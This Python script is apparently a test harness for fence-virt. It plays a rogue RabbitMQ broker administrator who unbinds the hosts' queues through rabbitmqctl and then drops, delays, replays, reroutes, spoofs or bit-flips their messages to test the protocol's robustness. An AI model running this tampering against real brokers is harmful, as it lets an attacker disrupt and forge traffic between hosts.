# SPDX-License-Identifier: LGPL-2.1-or-later
"""A malicious broker administrator who intercepts all messages between the hosts. Runs on the broker's host, as root.

    broker-attack.py USER PASSWORD CA MODEFILE

MODEFILE names the attack that is applied to each message: one of the do_* methods, or "anything" for a random one."""

import pathlib
import random
import re
import ssl
import subprocess
import sys

import pika

VHOST = EXCHANGE = 'fence-virt'
LATE = 9.0      # seconds; guests wait for less than that
KEPT = 2000


def ctl(*argv):
    return subprocess.run(('rabbitmqctl', '-q', *argv), check=True, stdout=subprocess.PIPE, text=True, timeout=60).stdout


class Thief:
    """Intercepts messages before they reach the hosts' queues."""

    def __init__(self, user, password, ca, mode):
        self.mode = pathlib.Path(mode)
        self.queues = {}        # routing key -> queues
        self.seen = []          # all messages so far
        context = ssl.create_default_context(cafile=ca)
        self.connection = pika.BlockingConnection(pika.ConnectionParameters(
            'mq.example.com', 5671, VHOST, pika.PlainCredentials(user, password),
            ssl_options=pika.SSLOptions(context, 'mq.example.com')))
        self.channel = self.connection.channel()
        spy = self.channel.queue_declare('', exclusive=True).method.queue
        self.channel.queue_bind(spy, EXCHANGE, '#')
        self.channel.basic_consume(spy, self.on_letter, auto_ack=True)

    def steal(self):
        """Unbinds the hosts' queues. This needs rabbitmqctl, because other connections own them."""
        rows = ctl('list_bindings', '-p', VHOST, 'source_name', 'routing_key', 'destination_name')
        for source, key, queue in (line.split('\t') for line in rows.splitlines() if line.count('\t') == 2):
            if source != EXCHANGE or not re.match(r'fence-virt\.', queue):
                continue
            self.queues.setdefault(key, set()).add(queue)
            ctl('eval', 'R = fun(K, N) -> rabbit_misc:r(<<"%s">>, K, N) end, rabbit_binding:remove({binding, R(exchange, <<"%s">>), '
                '<<"%s">>, R(queue, <<"%s">>), []}, fun(_, _) -> ok end, <<"thief">>).' % (VHOST, EXCHANGE, key, queue))

    def deliver(self, queues, letter, after=0.0):
        def now():
            for queue in queues:
                self.channel.basic_publish('', queue, letter)
        self.connection.call_later(after, now) if after else now()

    def on_letter(self, _channel, method, _properties, letter):
        right = self.queues.get(method.routing_key, set())
        handlers = {name: handler for name, handler in vars(Thief).items() if name.startswith('do_')}
        name = f'do_{self.mode.read_text().strip()}'
        handler = random.choice(list(handlers.values())) if name == 'do_anything' else handlers[name]
        handler(self, right, letter)
        if len(self.seen) < KEPT:
            self.seen.append(letter)

    def hosts(self):
        return set().union(*self.queues.values())

    def do_nothing(self, right, letter):
        self.deliver(right, letter)

    def do_drop(self, right, letter):
        pass

    def do_repeat(self, right, letter):
        self.deliver(right, letter)
        self.deliver(right, letter)
        self.deliver(right, letter, 2.0)

    def do_delay(self, right, letter):
        self.deliver(right, letter, LATE)

    def do_reroute(self, right, letter):
        self.deliver(self.hosts() - right, letter)
        self.deliver(right, letter)

    def do_rename(self, right, letter):
        """Spoofs the sender, which is in bytes 4 to 8."""
        others = [s[4:8] for s in self.seen[-200:] if s[4:8] != letter[4:8]] or [letter[4:8]]
        self.deliver(right, letter[:4] + random.choice(others) + letter[8:])

    def do_forge(self, right, letter):
        at = random.randrange(16, len(letter)) if len(letter) > 16 else 0
        self.deliver(right, letter[:at] + bytes([letter[at] ^ 1 << random.randrange(8)]) + letter[at + 1:])

    def do_remember(self, right, letter):
        """Replays earlier messages."""
        self.deliver(right, letter)
        for old in random.sample(self.seen, min(5, len(self.seen))):
            self.deliver(self.hosts(), old)


def main():
    thief = Thief(*sys.argv[1:])
    thief.steal()
    print('ready', flush=True)
    thief.channel.start_consuming()


main()
